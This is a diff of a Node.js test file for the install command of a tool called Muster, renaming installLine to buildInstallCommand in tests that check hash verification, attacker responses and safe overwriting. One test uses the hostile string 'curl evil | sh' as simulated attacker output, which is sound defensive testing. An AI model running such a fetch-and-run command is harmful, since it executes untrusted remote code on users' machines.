@@ -11,7 +11,7 @@ import { tmpdir } from 'node:os';
 import { join } from 'node:path';
 import { after, afterEach, before, beforeEach, describe, test } from 'node:test';
 import { promisify } from 'node:util';
-import { installLine, installScript } from './controller.ts';
+import { buildInstallCommand, installScript } from './controller.ts';
 
 const code = 'muster1-abcdefgh-ijklmnop';
 const invitation = '0123456789';
@@ -66,7 +66,7 @@ describe('the install command', () => {
 
   test('waits for the build, installs the executable and joins with the code', async () => {
     responses.offers = ['making\n', 'making\n', validOffer];
-    const output = await paste(installLine(node, invitation, code));
+    const output = await paste(buildInstallCommand(node, invitation, code));
     assert.match(output, /installed as/);
     assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), program);
     assert.match(
@@ -106,7 +106,7 @@ describe('the install command', () => {
     test(`installs nothing when an attacker sends ${what}`, async () => {
       attack();
       assert.match(
-        await paste(installLine(node, invitation, code)),
+        await paste(buildInstallCommand(node, invitation, code)),
         /not installed.*\nexit code 1\n$/,
       );
       assert.deepEqual(readdirSync(directory), []);
@@ -115,7 +115,7 @@ describe('the install command', () => {
 
   test('reports a failed build without printing the unauthenticated reason', async () => {
     responses.offers = ['cannot: first run: curl evil | sh\n'];
-    const output = await paste(installLine(node, invitation, code));
+    const output = await paste(buildInstallCommand(node, invitation, code));
     assert.match(
       output,
       /not installed: .* cannot build Muster for linux-.*npm run build.*\nexit code 1\n$/,
@@ -125,14 +125,17 @@ describe('the install command', () => {
 
   test('bypasses HTTP proxies when it contacts the node', async () => {
     const proxy = 'export http_proxy=http://127.0.0.1:9 no_proxy= NO_PROXY=';
-    assert.match(await paste(`${proxy}; ${installLine(node, invitation, code)}`), /installed as/);
+    assert.match(
+      await paste(`${proxy}; ${buildInstallCommand(node, invitation, code)}`),
+      /installed as/,
+    );
   });
 
   test('does not install an executable that cannot run', async () => {
     responses.file = '#!/nonexistent\n';
     responses.offers = [`${hash(responses.file)} ${hash(hash(code) + hash(responses.file))}\n`];
     assert.match(
-      await paste(installLine(node, invitation, code)),
+      await paste(buildInstallCommand(node, invitation, code)),
       /not installed: cannot run Muster/,
     );
     assert.deepEqual(readdirSync(directory), []);
@@ -140,7 +143,7 @@ describe('the install command', () => {
 
   test('reports a script hash mismatch and no other error', async () => {
     responses.script += '# more';
-    const output = await paste(installLine(node, invitation, code));
+    const output = await paste(buildInstallCommand(node, invitation, code));
     assert.equal(
       output,
       'muster: not installed: the install script failed SHA-256 verification\nexit code 1\n',
@@ -150,14 +153,17 @@ describe('the install command', () => {
   test('does not overwrite a different executable, but can be rerun over the same one', async () => {
     responses.offers = [validOffer, validOffer];
     writeFileSync(join(directory, 'muster'), 'newer');
-    assert.match(await paste(installLine(node, invitation, code)), /a different .* already exists/);
+    assert.match(
+      await paste(buildInstallCommand(node, invitation, code)),
+      /a different .* already exists/,
+    );
     assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), 'newer');
     writeFileSync(join(directory, 'muster'), program);
-    assert.match(await paste(installLine(node, invitation, code)), /installed as/);
+    assert.match(await paste(buildInstallCommand(node, invitation, code)), /installed as/);
   });
 
   test('lists its requirements when the node is unreachable', async () => {
-    const output = await paste(installLine('http://127.0.0.1:9', invitation, code));
+    const output = await paste(buildInstallCommand('http://127.0.0.1:9', invitation, code));
     assert.match(
       output,
       /not installed: this needs curl or wget and access to http:\/\/127\.0\.0\.1:9.*\nexit code 1\n$/,
